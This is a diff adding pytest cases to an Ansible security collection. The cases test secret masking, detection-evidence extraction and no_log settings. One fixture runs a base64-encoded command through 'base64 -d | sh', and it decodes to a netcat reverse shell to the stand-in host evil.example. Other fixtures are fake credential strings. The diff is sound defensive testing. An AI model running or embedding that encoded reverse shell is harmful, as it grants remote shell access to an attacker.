@@ -6,9 +6,12 @@
 from __future__ import annotations
 
 from pathlib import Path
+from types import SimpleNamespace
 
 import pytest
 import yaml
+from ansible.errors import AnsibleConnectionFailure
+from ansible_collections.custodes.security_dr.plugins.action import hidden_command
 from ansible_collections.custodes.security_dr.plugins.filter.hide_secrets import hide_secrets
 from ansible_collections.custodes.security_dr.plugins.module_utils.alerting.alertmanager import describe_exposed_urls
 from ansible_collections.custodes.security_dr.plugins.module_utils.detection.commands import format_command
@@ -46,6 +49,10 @@ def test_output_keeps_the_error_but_not_the_secret(line: str) -> None:
         "env PGPASSWORD='a,Sesame' pg_dump",
         "curl https://u:p@Sesame@host/",
         "curl -H 'Authorization: GenieKey Sesame'",
+        "curl --oauth2-bearer Sesame https://host/",
+        "aws configure set aws_secret_access_key Sesame",
+        "env https_proxy=bob:Sesame@proxy:3128 curl https://host/",
+        "curl https://host/bot123456789:AAHSesame1x1dq-TcvCH1vGW_JxfSeofSAs/sendMessage",
         f"cat <<E\n{BEGIN}\n{'Sesame' * 10}\nSesame\n-----END PRIVATE KEY-----",
     ],
 )
@@ -113,6 +120,9 @@ def test_private_file_exists_before_it_gets_its_content(file: str, dest: str) ->
         '{"SecretAccessKey":"Sesame","clientSecret":"Sesame"}',
         '\x1b[34;1m"password"\x1b[0m\x1b[1;39m: \x1b[0;32m"Sesame"\x1b[0m',
         f"invalid key {SHARE}.",
+        "Key          Value\n---          -----\nsecret_id    Sesame\npassword     a Sesame",
+        "AWS_SECRET_ACCESS_KEY=/SesamexUtnFEMI/K7MDENGbPxRfiCYEXAMPLEKE",
+        "cannot get https://host/Sesame1x1dq-TcvCH1vGW_JxfSeofSAs0K9-aBcDeF1/file",
         f"a\\n{TOKEN} x%3Dhvs.{SHARE}",
     ],
 )
@@ -165,3 +175,52 @@ def test_log_of_an_ephemeral_node_has_no_password(tmp_path: Path) -> None:
 @pytest.mark.parametrize("content", ["Sesame==\n", 'export A="a\nSesame="\n', 'A="a\nSesame=" \n'])
 def test_base64_is_not_shown_as_the_name_of_a_variable(content: str) -> None:
     assert "Sesame" not in mask_values(content)
+
+
+@pytest.mark.parametrize("rule", ["schedule.cron", "persistence.sudoers"])
+@pytest.mark.parametrize("command", ["redis-cli \\\n  -a Sesame", "restic --password \\\n  Sesame \\\n  tag=a"])
+def test_evidence_hides_a_secret_on_a_continued_line(rule: str, command: str) -> None:
+    (line,) = extract_lines(rule, command)
+    assert "Sesame" not in line
+
+
+@pytest.mark.parametrize("before", ["", "# comment \\\n", "A=b \\\n"])
+def test_evidence_keeps_an_encoded_payload(before: str) -> None:
+    command = "echo bmMgZXZpbC5leGFtcGxlIDQ0NDQgLWUgL2Jpbi9zaAo | base64 -d | sh"
+    assert command in extract_lines("schedule.cron", before + command)
+
+
+def test_base64_is_neither_a_path_nor_a_name() -> None:
+    key = "/SesamexUtnFEMI/K7MDENG/bPxRfiCYEXAMPLEK"
+    options = {"command": ["env", f"AWS_SECRET_ACCESS_KEY={key}"], "secret_key_credential": key}
+    assert find_inline_secrets(options) == ["command", "secret_key_credential"]
+
+
+@pytest.mark.parametrize(
+    "argument",
+    [
+        "token=/run/secrets/VaultDR/ProdEU/Token1",
+        "token=/Users/Alice/secrets/token",
+        "https_proxy=bob:$PASSWORD@proxy",
+        "https://wiki/Vault-Disaster-Recovery-Runbook-For-2026/vault_1.21.0_linux_amd64.zip",
+    ],
+)
+def test_paths_and_variables_are_not_refused(argument: str) -> None:
+    assert find_inline_secrets({"command": ["env", argument], "token_credential": "_pager.v2-a"}) == []
+
+
+def test_status_255_over_ssh_does_not_reveal_the_output(monkeypatch: pytest.MonkeyPatch) -> None:
+    def fail(_command: str) -> None:
+        raise AnsibleConnectionFailure("Failed to connect to the host via ssh: + login Sesame\nrefused")
+
+    task = SimpleNamespace(args={"command": "sh stop.sh"}, check_mode=False, async_val=0)
+    plugin = hidden_command.ActionModule(task, SimpleNamespace(_shell=SimpleNamespace(tmpdir=None)), *[None] * 4)
+    monkeypatch.setattr(plugin, "_low_level_execute_command", fail)
+    with pytest.raises(AnsibleConnectionFailure, match="refused") as error:
+        plugin.run(task_vars={})
+    assert "Sesame" not in str(error.value)
+
+
+def test_download_of_an_archive_is_never_logged() -> None:
+    (block,) = yaml.safe_load((Path(__file__).parents[2] / "roles/vault_server/tasks/unpack.yml").read_text())
+    assert [task["no_log"] for task in block["block"] if task["name"].startswith("Download")] == [True, True]
